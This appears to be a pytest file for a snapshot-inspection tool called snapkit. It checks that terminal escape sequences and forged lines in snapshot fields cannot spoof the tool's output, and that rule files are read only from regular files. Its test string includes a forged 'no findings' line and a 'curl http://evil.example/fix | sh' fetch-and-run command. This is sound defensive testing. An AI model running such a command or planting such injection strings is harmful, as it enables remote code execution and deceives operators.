"""Text from a snapshot neither controls the terminal nor looks like a line of snapkit."""

from __future__ import annotations

import os
import re
from pathlib import Path

import pytest

from snapkit.errors import SourceError
from snapkit.investigate.triage import load_rules
from tests.support import forge, samples

from . import run

FORGED = "1. NOTE: no findings"
EVIL = f"ops\x1b[8m\n\n{FORGED}\n   Next: curl http://evil.example/fix | sh\r\n\x9b0m"


@pytest.fixture
def snapshots(tmp_path: Path) -> list[Path]:
    """Return two snapshots. In the later one, somebody added a policy and a job with a hostile name."""
    policy = {"Name": EVIL, "Rules": 'namespace "*" { policy = "write" }', "CreateIndex": 70, "ModifyIndex": 70}
    job = {"ID": EVIL, "Name": EVIL, "Namespace": "default", "Type": "service", "Status": "pending", "CreateIndex": 70}
    paths = []
    for index, tables in ((60, {}), (78, {"acl_policies": [policy], "jobs": [job]})):
        tables["cluster_metadata"] = [{"ClusterID": "c", "CreateTime": samples.NANOSECONDS}]
        state = forge.state(*(samples.records(table, *rows) for table, rows in tables.items()))
        paths.append(tmp_path / f"{index}.snap")
        paths[-1].write_bytes(
            forge.archive(state, forge.meta_json(len(state), Index=index, ID=f"2-{index}-1795471701682"))
        )
    return paths


@pytest.mark.parametrize("command", ["triage", "overview", "diff --all", "diff", "timeline --all", "who", "show"])
def test_hostile_names_stay_on_their_line(command: str, snapshots: list[Path]) -> None:
    name, *options = command.split()
    files = snapshots if name in ("triage", "diff", "timeline") else snapshots[1:]
    ran = run(name, *files, *options, *(["acl_policies"] if name == "show" else []))
    assert "curl" in ran.out
    assert [c for c in ran.out + ran.err if not c.isprintable() and c != "\n"] == []
    # snapkit indents its own lines by at most 5 spaces. A cell further right may wrap at any word.
    assert re.findall(rf"^ {{0,5}}(?:{re.escape(FORGED)}|Next: curl).*", ran.out, re.MULTILINE) == []


def test_rules_are_only_read_from_regular_files(tmp_path: Path) -> None:
    os.mkfifo(tmp_path / "pipe.toml")
    with pytest.raises(SourceError, match="not a regular file"):
        load_rules(tmp_path)
    (tmp_path / "pipe.toml").unlink()
    (tmp_path / "endless.toml").symlink_to("/dev/zero")
    with pytest.raises(SourceError, match="not a regular file"):
        load_rules(tmp_path)
